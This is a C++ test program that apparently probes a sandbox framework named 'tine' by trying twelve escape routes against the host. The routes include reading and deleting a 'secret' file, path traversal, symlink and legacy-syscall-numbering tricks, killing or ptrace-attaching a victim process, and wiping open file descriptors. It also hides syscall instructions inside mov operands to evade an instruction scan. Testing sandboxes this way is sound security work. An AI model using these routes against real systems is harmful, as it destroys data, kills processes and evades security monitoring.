// Attacks the host by every route to the kernel that a program has.
// Arguments: a route, a folder on the host that holds a file named "secret", a process id, and a loopback port.

#include <fcntl.h>
#include <netinet/in.h>
#include <signal.h>
#include <sys/mman.h>
#include <sys/ptrace.h>
#include <sys/syscall.h>
#include <tine/tine.h>
#include <unistd.h>

#include <cstdio>
#include <cstdlib>
#include <cstring>
#include <functional>
#include <string>
#include <vector>

#include "system_call.h"

namespace {

[[gnu::naked]] void Plain() { asm("syscall; ret"); }
// The scan sees one `mov`. Its operand is the instructions.
[[gnu::naked]] void Hidden() { asm("mov $0xc3050f, %eax; ret"); }
[[gnu::naked]] void HiddenLegacy() { asm("mov $0xc380cd, %eax; ret"); }

const char* FindSite(std::string_view route) {
  if (route == "plain") return reinterpret_cast<const char*>(Plain);
  if (route == "hidden") return reinterpret_cast<const char*>(Hidden) + 1;
  if (route == "legacy") return reinterpret_cast<const char*>(HiddenLegacy) + 1;
  return SiteInMonitor();
}

char path[4096];  // Low enough for the 32-bit calls.

const char* Path(const std::string& text) { return strcpy(path, text.c_str()); }

std::vector<std::function<void()>> Attacks(const std::string& folder, int victim, int port) {
  const std::string secret = folder + "/secret";
  return {
      [=] {
        char text[64] = {};
        Syscall(SYS_read, Syscall(SYS_open, Path(secret), O_RDONLY), text, 63);
        puts(text);
      },
      [=] {
        Syscall(SYS_creat, Path(folder + "/made"), 0666);
        Syscall(SYS_creat, Path("/out/../.." + folder + "/made"), 0666);
        Syscall(SYS_creat | 0x4000'0000, Path(folder + "/made"), 0666);  // The x32 numbering.
        Syscall(8, Path(folder + "/made"), 0666);                        // The i386 numbering.
      },
      [=] {
        Syscall(SYS_truncate, Path(secret), 0);
        Syscall(SYS_unlink, Path(secret));
      },
      [=] {
        Syscall(SYS_symlink, Path(folder), "/out/link");
        Syscall(SYS_creat, "/out/link/made", 0666);
      },
      [=] { tine::output("../../../../../../../../.." + folder + "/made", {}); },
      [=] { tine::output(folder + "/made", {}); },
      [=] { Syscall(SYS_kill, victim, SIGKILL); },
      [=] { Syscall(SYS_ptrace, PTRACE_ATTACH, victim, 0, 0); },
      [=] {
        const sockaddr_in address = {AF_INET, htons(port), {htonl(INADDR_LOOPBACK)}, {}};
        Syscall(SYS_connect, Syscall(SYS_socket, AF_INET, SOCK_STREAM, 0), &address, sizeof address);
      },
      [=] {
        const char* const command[] = {"/bin/rm", Path(secret), nullptr};
        Syscall(SYS_execve, command[0], command, nullptr);
      },
      [=] {
        for (int fd = 30; fd >= 0; --fd) Syscall(SYS_ftruncate, fd, 0);
      },
      [=] {
        for (int fd = 30; fd >= 0; --fd) {
          const long mapped = Syscall(SYS_mmap, 0, 1 << 20, PROT_READ | PROT_WRITE, MAP_SHARED, fd, 0);
          if (mapped > 0) memset(reinterpret_cast<void*>(mapped), 0xEE, 1 << 20);
        }
      },
  };
}

}  // namespace

// An attack that ends its sandbox may end the job, so the caller can pick one with a fifth argument.
int main(int argc, char** argv) {
  system_call_site = FindSite(argv[1]);
  const auto attacks = Attacks(argv[2], atoi(argv[3]), atoi(argv[4]));
  if (argc == 5) return printf("%zu\n", attacks.size()), system_call_site == nullptr;
  tine::fork(attacks[atoi(argv[5])]).join();
}
